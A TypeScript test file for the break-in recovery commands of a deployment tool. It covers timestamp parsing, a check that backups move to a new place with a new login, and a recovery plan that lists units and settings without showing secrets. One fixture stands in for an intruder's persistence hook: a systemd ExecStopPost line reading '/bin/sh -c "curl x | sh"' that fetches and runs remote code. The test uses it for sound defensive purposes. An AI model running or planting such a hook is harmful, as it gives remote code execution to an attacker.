import t from 'tap'
import { revisionOf, volume } from '../../../../test/lib/apps/revisions.ts'
import {
  leftBehind,
  parseBefore,
  policyLines,
  requireNewPlace,
  revisionLines,
  unitLines,
} from './break-in.ts'

const NOW = Date.parse('2027-03-05T00:00:00Z')

t.test('a time needs its zone, and lies in the past', async t => {
  t.equal(parseBefore('2027-01-04T23:00:00+01:00', NOW), Date.parse('2027-01-04T22:00:00Z'))
  for (const word of [
    '',
    '2h',
    '2027-01-04',
    '2027-01-04T22:00:00',
    '2027-02-31T22:00:00Z',
    '2027-13-01T22:00:00Z',
  ])
    t.throws(() => parseBefore(word, NOW), /is invalid/, word)
  t.throws(() => parseBefore('2027-03-05T00:00:01Z', NOW), /in the future/)
})

t.test('the new place and its login are not those that the intruder has', async t => {
  const s3 = (path: string, secret: string) => ({
    url: `s3:${path}`,
    variables: { AWS_SECRET_ACCESS_KEY: secret },
  })
  const check = (old, to) => () =>
    requireNewPlace({ format: 1, password: 'p', offsite: old }, s3('s3.test/new/before', 'new'), to)
  const old = s3('https://s3.test/old', 'old')
  t.doesNotThrow(check(old, s3('s3.test/new/shop', 'new')))
  t.throws(check(old, s3('S3.test/old', 'new')), /has the old backups/)
  t.throws(check(old, s3('s3.test/new/before', 'new')), /has the old backups/)
  t.throws(check(old, s3('s3.test/new/shop', 'old')), /login of the old kit/)
  const inUrl = { url: 'rest:https://shop:p%40ss@nas.test/old', variables: {} }
  t.throws(
    check(inUrl, { url: 'rest:https://nas.test/new', variables: { RESTIC_REST_PASSWORD: 'p@ss' } }),
    /login of/,
  )
  const sftp = (folder: string, sshKey: string) => ({
    url: `sftp:u@nas.test:${folder}`,
    variables: {},
    sshKey,
  })
  t.throws(check(sftp('old', 'a\nkey\n'), sftp('new', 'a\r\nkey')), /login of the old kit/)
})

t.test('the plan lists what returns, and no secret', async t => {
  const options = [
    { section: 'Service', name: 'Environment', value: 'TOKEN=secret' },
    { section: 'Service', name: 'ExecStart', value: '/bin/true' },
    { section: 'Service', name: 'ExecStopPost', value: '/bin/sh -c "curl x | sh"' },
  ]
  const db = { volumes: [volume('db', '/data')], environment: { PASSWORD: 'secret' }, privileged: true }
  const revision = {
    ...revisionOf({ db }),
    deployed: { at: NOW, by: 'ann@laptop' },
    ports: [{ address: '', published: 5432, service: 'db', target: 5432 }],
    routes: [{ host: 'shop.test', path: '/a', isPlain: false, service: 'db', target: 80 }],
  }
  revision.choices = { ...revision.choices, acme: 'https://ca.test', certificates: { 'shop.test': 'secret' } }
  const keys = {
    '/_orlop/logins/r.test': 'secret',
    '/_orlop/alerts/settings': 'secret',
    '/_orlop/acme/a': 'secret',
  }
  const policies = { all: { everyMs: 0 }, apps: { shop: { skip: ['volume shop_db'] }, blog: {} } }
  t.strictSame(
    [
      ...unitLines([{ name: 'a.service', desiredState: 'launched', options }, { name: 'b.timer' }]),
      ...revisionLines(revision, ['volume shop_db']),
      ...policyLines(policies),
      ...leftBehind({ apps: [], units: [], keys, policies }),
    ],
    [
      'unit a.service, launched',
      '  ExecStart=/bin/true',
      '  ExecStopPost=/bin/sh -c "curl x | sh"',
      'unit b.timer, inactive',
      '  deployed 2027-03-05 00:00:00 UTC by ann@laptop',
      `  service db: ${revision.services[0].image.reference}, ROOT on all machines by privileged`,
      '  data: volume shop_db',
      '  published: port 5432 -> db:5432',
      '  routes: shop.test/a -> db:80',
      '  certificates from: https://ca.test',
      '  your own certificates, with their old keys: shop.test',
      'The backups of all apps get --every off.',
      'The backups of shop get --skip volume shop_db.',
      'the logins for r.test stay behind: revoke them, and run fleetctl login with new ones',
      'the URLs of alerts stay behind: revoke them, and run fleetctl alerts --to URL with new ones',
      'the certificates and the ACME account stay behind, and new ones are ordered: have the old ones revoked',
    ],
  )
})
